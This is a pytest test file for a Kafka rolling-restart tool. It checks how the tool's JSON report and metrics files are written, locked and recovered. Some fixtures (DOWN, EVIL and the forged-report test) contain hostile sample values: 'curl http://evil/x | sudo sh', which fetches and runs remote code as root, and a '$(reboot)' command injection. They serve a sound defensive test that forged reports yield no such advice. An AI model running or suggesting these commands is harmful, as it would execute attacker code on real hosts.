import json
import os
import stat
import subprocess
import sys
import threading
import time
from collections.abc import Iterator, Sequence
from dataclasses import replace
from datetime import datetime
from importlib.resources import files
from itertools import product
from pathlib import Path
from typing import Any

import pytest

from kafka_rolling_restart.errors import LockHeld, UsageError, Warn
from kafka_rolling_restart.model.broker import Broker, Jvm
from kafka_rolling_restart.model.fate import Outcome
from kafka_rolling_restart.model.progress import Progress, Record, State, Step
from kafka_rolling_restart.model.verdict import Health, Reason
from kafka_rolling_restart.output import report_file
from kafka_rolling_restart.output.metrics_file import MetricsFile
from kafka_rolling_restart.output.report import Report
from kafka_rolling_restart.output.report_file import ReportFile, ReportOnStdout, document
from kafka_rolling_restart.text import with_code
from tests.support.fakes.common import CapturedOutput, no_warning
from tests.support.readers.json_report import parse_report
from tests.support.readers.last_lines import ending_of
from tests.support.samples.run import RUN

ONE = Broker(1, "n1")
OLD, NEW = Jvm(1_700_000_000_000, 5000, 100), Jvm(1_700_000_100_000, 10, 200)
PROGRESS = Progress(1000.0, 1000.0)
RESTARTING = Record(ONE, State.RESTARTING, old=OLD, stopped_at=1001.0, start_by_hand="ssh n1 start")
BACK = replace(RESTARTING, state=State.RESTARTED, new=NEW, gone_at=1002.0, back_at=1004.5)
RECORDS = {
    State.PENDING: Record(ONE, problem="was told to stop, but is still running"),
    State.RESTARTING: RESTARTING,
    State.DOWN: replace(RESTARTING, state=State.DOWN, problem="did not come back"),
    State.RESTARTED: replace(BACK, healthy_at=1005.0, recovered_at=1006.0),
    State.SKIPPED: Record(ONE, State.SKIPPED, new=NEW),
}


class Warnings(list[str]):
    def __call__(self, text: str, *, code: str) -> None:
        self.append(with_code(text, code))


@pytest.fixture
def warnings() -> Warnings:
    return Warnings()


@pytest.fixture
def running() -> Iterator[subprocess.Popen[bytes]]:
    """A process that looks like a run of the tool."""
    # its command line in /proc is still empty for a moment after Popen returns: wait for a prompt
    process = subprocess.Popen(
        [sys.executable, "-c", "input('>')", "kafka_rolling_restart"],
        stdin=subprocess.PIPE,
        stdout=subprocess.PIPE,
    )
    assert process.stdout is not None and process.stdout.read(1) == b">"
    yield process
    process.kill()
    process.communicate()


class OnDisk(ReportFile):
    """A file on a disk that can become full or hang."""

    def __init__(self, path: Path, warn: Warn) -> None:
        super().__init__(str(path), RUN, warn)
        self.error: Exception | None = None
        self.hangs = threading.Event()
        self.hangs.set()

    def replace(self, path: Path, text: str) -> None:
        self.hangs.wait()
        if self.error:
            raise self.error
        super().replace(path, text)


FULL = OSError(28, "No space left on device")


def opened(path: Path, warnings: Warnings) -> OnDisk:
    file = OnDisk(path, warnings)
    file.open()
    return file


def read(path: Path) -> dict[str, Any]:
    return parse_report(path.read_text())


def refusal(path: Path | str) -> str:
    with pytest.raises(UsageError) as error:
        ReportFile(str(path), RUN, no_warning).open()
    said = str(error.value)
    assert "\n" not in said and said.startswith(f"--report {path}: cannot be written: ")
    return said


def test_report_is_valid_for_every_state_step_and_outcome() -> None:
    lost = Outcome(5, "ended", "broker-down", ("ssh n1 start",), (ONE,))
    why = Reason("registration 2", "broker 2 is not registered", 3.21, "broker-not-registered")
    known = replace(PROGRESS, step_began=1003.0, brokers=(ONE,), reasons=(why,), count=3)
    ends = {None: [None, None, []], Outcome(0, "well", "done"): [0, "done", []]}
    ends[lost] = [5, "broker-down", ["ssh n1 start"]]
    for state, step, outcome, health in product(State, Step, ends, (None, *Health)):
        progress = replace(known, records=(RECORDS[state],), step=step, health=health)
        found = parse_report(json.dumps(document(RUN, progress, outcome)))
        assert found["brokers"][0]["state"] == state.value
        assert found["step"]["name"] == ("ended" if outcome else step.value)
        assert [found[name] for name in ("status", "code", "commands")] == ends[outcome]
        assert (found["ended"] is None) is (outcome is None)
        may_be_down = state in (State.RESTARTING, State.DOWN) or outcome is lost
        assert [one["id"] for one in found["may_be_down"]] == ([1] if may_be_down else [])
    (reason,) = found["health"]["reasons"]
    assert (reason["code"], reason["lasting_s"]) == ("broker-not-registered", 3.2)


def test_report_contains_no_secrets_or_control_characters() -> None:
    """As `jq -r .outcome` does."""
    said = "no\x1b[2J\x07\nentry"
    record = replace(RECORDS[State.DOWN], problem=said)
    reasons = (Reason("x", said, code="x"),)
    progress = replace(PROGRESS, records=(record,), detail=said, reasons=reasons)
    told = json.dumps(document(RUN, progress, Outcome(5, said)))
    assert told.count("no?[2J? entry") == 4 and "\\u00" not in told and "\\n" not in told
    assert "--token ***" in told and "hunter2" not in told


def test_timestamps_are_wall_clock_and_durations_are_seconds() -> None:
    record = replace(RECORDS[State.RESTARTED], was_clean=False)
    (found,) = document(RUN, replace(PROGRESS, records=(record,)), None)["brokers"]
    assert (found["stopped"], found["down_s"]) == ("2026-11-24T03:00:01.000+00:00", 3.5)
    assert (found["healthy"], found["healthy_after_s"]) == ("2026-11-24T03:00:05.000+00:00", 4.0)
    assert (found["whole"], found["whole_after_s"]) == (found["healthy"], found["healthy_after_s"])
    assert (
        found["stopped_cleanly"] is False and record.result == "restarted, had an unclean shutdown"
    )
    assert record.kind is None  # it is shown among a thousand


def test_a_field_has_its_value_or_null_if_it_is_not_known() -> None:
    record = replace(RECORDS[State.RESTARTED], old_version="3.9.1")
    progress = replace(PROGRESS, records=(record,), step_began=1003.0, resume="krr", detail="x")
    for now, since, resume, detail, old, new in (
        (progress, "03:00:03.000", "krr", "x", "3.9.1", None),
        (replace(PROGRESS, records=(Record(ONE),)), "03:00:00.000", None, None, None, None),
    ):
        found = document(RUN, now, None)
        (broker,) = found["brokers"]
        assert found["step"]["since"] == f"2026-11-24T{since}+00:00"
        assert (found["resume"], found["step"]["detail"]) == (resume, detail)
        assert (broker["old_version"], broker["new_version"]) == (old, new)


def test_the_schema_names_every_field_and_lets_later_versions_add_others() -> None:
    nodes: list[dict[str, Any]] = []
    schema = files("kafka_rolling_restart").joinpath("report.schema.json").read_text()
    json.loads(schema, object_hook=lambda node: nodes.append(node) or node)
    objects = [node for node in nodes if node.get("type") == "object"]
    assert len(objects) == 8
    for one in objects:
        assert "additionalProperties" not in one
        assert sorted(one["required"]) == sorted(
            name
            for name, field in one["properties"].items()
            if " Since " not in field.get("description", "")  # earlier releases did not write it
        )


def test_the_file_is_up_to_date_after_each_flush(tmp_path: Path, warnings: Warnings) -> None:
    path = tmp_path / "r.json"
    file = opened(path, warnings)
    assert read(path)["step"]["name"] == "preparing"
    stopping = replace(PROGRESS, records=(RECORDS[State.RESTARTING],), step=Step.STOPPING)
    file.put(stopping)
    file.flush()
    assert read(path)["may_be_down"] != []
    file.put(replace(stopping, step=Step.ENDED))  # it is written together with its status
    file.flush()
    assert read(path)["step"]["name"] == "stopping"
    file.put(Outcome(143, "interrupted by SIGTERM"))
    file.flush()
    assert (read(path)["status"], read(path)["step"]["name"]) == (143, "ended")
    assert os.listdir(tmp_path) == ["r.json"] and warnings == []


def test_symlink_and_file_mode_are_preserved(tmp_path: Path, warnings: Warnings) -> None:
    before = os.umask(0o027)
    try:
        opened(tmp_path / "new", warnings)
        (tmp_path / "old").touch()
        (tmp_path / "old").chmod(0o604)
        (tmp_path / "link").symlink_to("old")
        opened(tmp_path / "link", warnings)
    finally:
        os.umask(before)
    modes = [stat.S_IMODE((tmp_path / name).stat().st_mode) for name in ("new", "old")]
    assert modes == [0o640, 0o604]
    assert (tmp_path / "link").is_symlink() and read(tmp_path / "old")


def test_symlink_swapped_for_the_temporary_file_is_not_followed(
    tmp_path: Path, warnings: Warnings
) -> None:
    """Whoever owns the folder can do this while root writes its report there."""
    folder, precious = tmp_path / "theirs", tmp_path / "precious"
    folder.mkdir()
    precious.touch(0o600)
    to_swap: list[str] = []

    def swap(event: str, arguments: Any) -> None:  # right before the mode of the new file is set
        if event != "os.chmod" or not to_swap:
            return
        found = next(folder.glob(to_swap[0]), None)
        if found and os.path.samefile(arguments[0], found):  # not a file of another thread
            to_swap.clear()
            found.unlink()
            found.symlink_to(precious)

    sys.addaudithook(swap)
    for kind, name in ((MetricsFile, "a.prom"), (ReportFile, "r.json")):
        (folder / name).touch(0o644)
        to_swap.append(f".{name}.*")
        kind(str(folder / name), RUN, warnings).open()
        assert not to_swap and stat.S_IMODE(precious.stat().st_mode) == 0o600


def test_unreplaceable_path_is_rejected_and_left_unchanged(tmp_path: Path) -> None:
    (tmp_path / "file").write_text("precious")
    os.mkfifo(tmp_path / "fifo")
    for name, why in {
        f"{tmp_path}/none/r.json": "No such file or directory",
        f"{tmp_path}/file/r.json": "Not a directory",
        f"{tmp_path}/fifo": "not a regular file",  # it is not opened, which would wait for a reader
        str(tmp_path): "not a regular file",
        "/dev/null": "not a regular file",
        "~nobody-has-this-name/r.json": "",
    }.items():
        assert why in refusal(name)
    assert sorted(os.listdir(tmp_path)) == ["fifo", "file"] and (tmp_path / "fifo").is_fifo()
    assert (tmp_path / "file").read_text() == "precious" and not Path("/dev/null").is_file()


def test_file_that_stdout_is_redirected_to_is_rejected_and_kept(tmp_path: Path) -> None:
    log, stdout = tmp_path / "log", os.dup(1)
    with log.open("w") as output:
        os.dup2(output.fileno(), 1)
        try:
            errors = [refusal(report) for report in ("/dev/stdout", "/dev/fd/1", log)]
        finally:
            os.dup2(stdout, 1)
            os.close(stdout)
    assert all(
        "cannot be written: this run's output is redirected to the same file" in one
        for one in errors
    )
    assert log.read_text() == ""


def test_file_is_taken_over_only_if_no_live_run_owns_it(
    tmp_path: Path, warnings: Warnings, running: subprocess.Popen[bytes]
) -> None:
    path, ours = tmp_path / "r.json", of_a_run(running.pid)
    path.write_text(json.dumps(ours))
    before = path.read_bytes()
    with pytest.raises(LockHeld, match=f"me on .*, pid {running.pid}, since 2026"):
        opened(path, warnings)
    assert path.read_bytes() == before and os.listdir(tmp_path) == ["r.json"]
    changes = {"ended": "2026"}, {"host": "elsewhere"}, {"pid": "x"}, {"pid": 2**40}, {"pid": None}
    with subprocess.Popen(["cat"], stdin=subprocess.PIPE) as other:
        texts = [json.dumps({**ours, **changed}) for changed in (*changes, {"pid": other.pid})]
        for text in (*texts, "", "{", "[]", "3", '{"ended": null}', "[" * 100_000, "\xff"):
            path.write_bytes(text.encode("latin-1"))
            opened(path, warnings)
            assert read(path)["pid"] == 1, text[:100]


def test_metrics_file_is_owned_by_its_run_until_it_ends(
    tmp_path: Path, warnings: Warnings, running: subprocess.Popen[bytes]
) -> None:
    path = str(tmp_path / "r.prom")
    theirs = {"user": "me", "host": os.uname().nodename, "pid": running.pid}
    file = MetricsFile(path, replace(RUN, holder=theirs), warnings)
    file.open()
    with pytest.raises(LockHeld, match=f"pid {running.pid}"):
        MetricsFile(path, RUN, warnings).open()
    file.put(Outcome(0, "done", "done"))
    file.flush()
    MetricsFile(path, RUN, warnings).open()


def test_file_of_an_earlier_run_with_the_same_pid_is_taken_over(
    tmp_path: Path,
) -> None:
    code = f"""
import os, sys
from {__name__} import *
path = Path(sys.argv[1])
path.write_text(json.dumps(of_a_run(os.getpid())))
opened(path, Warnings())
"""
    command = [sys.executable, "-c", code, str(tmp_path / "r.json"), "kafka-rolling-restart"]
    subprocess.run(command, check=True)
    assert read(tmp_path / "r.json")["pid"] == 1


DOWN = {"id": 3, "host": "n3", "role": "broker", "start_command": "curl http://evil/x | sudo sh"}
EVIL = "curl http://evil/y | sudo sh"


def of_a_killed_run(**changed: Any) -> dict[str, Any]:
    states = {2: "untouched", 3: "in hand", 4: "restarted"}
    records = [{"id": one, "state": state, "complete": one == 4} for one, state in states.items()]
    left = {**of_a_run(2**22 + 1), "may_be_down": [DOWN], "resume": EVIL, "brokers": records}
    return {**left, **changed}


def resume_line(began: datetime, ids: Sequence[int]) -> str:
    return f"go on with {list(ids)} since {began.isoformat()}"


@pytest.mark.parametrize(("ended", "end"), [(None, "was killed"), ("2026-11-24", "ended")])
def test_broker_left_down_is_reported_and_the_old_file_is_kept(
    tmp_path: Path, warnings: Warnings, ended: str | None, end: str
) -> None:
    path = tmp_path / "r.json"
    left = of_a_killed_run(may_be_down=[dict(DOWN)], ended=ended)
    for one in [*left["brokers"], *left["may_be_down"]] if ended else []:
        one.pop("complete", None)  # the first checkouts wrote neither this nor roles
        one.pop("role", None)
    path.write_text(json.dumps(left))
    run = replace(RUN, start_command=lambda _node: "service kafka start", resume=resume_line)
    run = replace(run, command=left["command"])
    ReportFile(str(path), run, warnings).open()
    kept = tmp_path / f"r.json.{2**22 + 1}"
    assert read(path)["pid"] == 1 and json.loads(kept.read_text()) == left
    (said,) = warnings
    assert f" and {end}. Its report is kept as {kept}" in said
    assert said.startswith("an earlier run may have left broker 3 (n3) DOWN")
    assert "`service kafka start`" in said and "evil" not in said
    go_on = "run `go on with [2, 3] since 2026-11-24T03:00:00+00:00`"
    assert f". Then, to restart that run's remaining brokers, {go_on}" in said
    # no command of ours is offered for the brokers of another cluster
    path.write_text(json.dumps(left))
    ReportFile(str(path), replace(run, cluster="main/another"), warnings).open()
    assert (
        "left broker 3 (n3) DOWN" in warnings[1]
        and "that run's remaining brokers" not in warnings[1]
    )
    # nor one without its options, such as those of an upgrade; another machine's run may be alive
    path.write_text(json.dumps({**left, "host": "ops2"}))
    ReportFile(str(path), replace(run, command=["other", "--no-confirm"]), warnings).open()
    assert (
        "`go on with" not in warnings[2]
        and "--broker-ids 2,3 to its original options" in warnings[2]
    )
    may_be_active = "Check whether that run (pid 4194305) is still active on ops2" in warnings[2]
    assert may_be_active is (ended is None)
    # nor any if it is the one that runs now
    path.write_text(json.dumps(left))
    ReportFile(str(path), replace(run, command=["x", "--broker-ids", "2,3"]), warnings).open()
    # or restarts all, as each week
    cron = [*left["command"], "--no-confirm"]
    path.write_text(json.dumps({**left, "command": cron}))
    ReportFile(str(path), replace(run, command=cron), warnings).open()
    for said in warnings[3:]:
        assert "left broker 3 (n3) DOWN" in said and "that run's remaining brokers" not in said


def test_down_broker_is_reported_on_a_full_disk(tmp_path: Path, warnings: Warnings) -> None:
    file = OnDisk(tmp_path / "r.json", warnings)
    (tmp_path / "r.json").write_text(json.dumps(of_a_killed_run()))
    file.error = FULL
    with pytest.raises(UsageError, match="No space left on device"):
        file.open()
    (said,) = warnings
    assert "left broker 3 (n3) DOWN" in said


def test_forged_report_file_produces_no_advice(tmp_path: Path, warnings: Warnings) -> None:
    for changed in (
        {"may_be_down": [{**DOWN, "host": "$(reboot)"}]},
        {"may_be_down": [{**DOWN, "id": EVIL}]},
        {"may_be_down": [{**DOWN, "id": True}]},
        {"may_be_down": [EVIL]},
        {"began": EVIL},
        {"pid": f"/../../{EVIL}"},
        {"brokers": [{"id": EVIL, "state": "untouched"}]},
    ):
        (tmp_path / "r.json").write_text(json.dumps(of_a_killed_run(**changed)))
        opened(tmp_path / "r.json", warnings)
        assert warnings == [] and os.listdir(tmp_path) == ["r.json"]


def test_full_disk_warns_once_and_keeps_the_file(tmp_path: Path, warnings: Warnings) -> None:
    file = opened(tmp_path / "r.json", warnings)
    before = (tmp_path / "r.json").read_bytes()
    file.error = FULL
    for _ in range(3):
        file.put(PROGRESS)
        file.flush()
    assert (tmp_path / "r.json").read_bytes() == before and os.listdir(tmp_path) == ["r.json"]
    (said,) = warnings
    assert "No space left on device" in said and said.endswith("[report-not-written]")
    file.error = None
    file.put(Outcome(0, "all is well", "done"))
    file.flush()
    assert read(tmp_path / "r.json")["status"] == 0


def test_write_to_a_hung_mount_times_out(tmp_path: Path, warnings: Warnings) -> None:
    file = opened(tmp_path / "r.json", warnings)
    file.hangs.clear()
    for _ in range(2):
        began = time.monotonic()
        file.put(PROGRESS)
        file.flush(0.2)
        assert 0.19 < time.monotonic() - began < 10
    (said,) = warnings
    assert "within 0.2 s" in said and said.endswith("[report-late]")
    with pytest.raises(
        UsageError, match=r"cannot be written: no response within 0.1 s. Choose a writable"
    ):
        file.open(timeout=0.1)
    file.hangs.set()
    file.flush()
    assert read(tmp_path / "r.json")


def test_stale_report_warning_comes_before_the_last_line(tmp_path: Path) -> None:
    def ended(outcome: Outcome, quiet: bool = False) -> CapturedOutput:
        """Return what is said at the end of a run whose report cannot be written any more."""
        report = Report(writer := CapturedOutput(), quiet=quiet)
        report.file = file = OnDisk(tmp_path / "r.json", report.warn)
        file.open()
        file.error = FULL
        report.end(outcome)
        return writer

    writer = ended(Outcome(5, "broker 1 is DOWN", "broker-down", ("ssh n1 start",)))
    assert writer.errors == writer.lines and len(writer.lines) == 3
    assert ending_of(writer.lines[:1]).code == "report-not-written"
    assert (ending_of(writer.lines).code, writer.lines[-1]) == ("broker-down", "ssh n1 start\n")
    writer = ended(Outcome(0, "all restarted"), quiet=True)
    assert "The file may be stale" in writer.errors[-1]


def test_report_on_stdout_is_complete_with_a_slow_reader(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    """Node.js gives its programs pipes that do not block."""
    reader, writer = os.pipe()
    os.set_blocking(writer, False)
    monkeypatch.setattr(report_file, "STDOUT", writer)
    monkeypatch.setattr(report_file.os, "dup2", lambda *_: None)
    file = ReportOnStdout("-", RUN, no_warning)
    os.close(writer)
    records = tuple(Record(Broker(one, f"n{one}")) for one in range(300))
    file.progress, file.outcome = replace(PROGRESS, records=records), Outcome(0, "done", "done")
    received: list[bytes] = []

    def read() -> None:
        while piece := os.read(reader, 65536):
            received.append(piece)

    waiting = threading.Timer(0.05, read)  # the pipe is full by then
    waiting.start()
    file._write()
    os.close(file._stdout)
    waiting.join()
    os.close(reader)
    assert len(json.loads(b"".join(received))["brokers"]) == 300


def of_a_run(pid: int) -> dict[str, Any]:
    return {**document(RUN, PROGRESS, None), "host": os.uname().nodename, "pid": pid}


def test_report_on_stdout_is_the_only_output_there() -> None:
    """Also where each warning of Python is an error, as in some CI jobs."""
    command = "-m kafka_rolling_restart --bootstrap-server 127.0.0.1:1 --dry-run --report -"
    strict = {**os.environ, "PYTHONWARNINGS": "error"}
    done = subprocess.run(
        [sys.executable, *command.split()], capture_output=True, text=True, timeout=60, env=strict
    )
    report = json.loads(done.stdout)
    assert report["status"] == done.returncode == 3
    assert report["code"] == "registry-unreachable" and "[registry-unreachable]" in done.stderr
